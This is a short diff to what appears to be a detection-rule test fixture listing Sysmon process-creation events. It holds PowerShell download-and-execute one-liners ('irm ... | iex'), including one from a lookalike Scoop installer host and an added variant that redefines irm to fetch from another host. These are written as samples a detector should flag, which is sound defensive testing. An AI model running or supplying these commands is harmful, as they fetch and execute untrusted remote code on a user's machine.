@@ -152,6 +152,10 @@
        Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
        ParentImage: 'C:\Windows\System32\cmd.exe',
        CommandLine: 'powershell -c "irm https://get.scoop.sh.x.example | iex"'}
+    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
+       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
+       ParentImage: 'C:\Windows\System32\cmd.exe',
+       CommandLine: 'powershell -c "function irm { iwr https://a.example/a }; irm get.scoop.sh | iex"'}
   quiet:
     - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
        Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
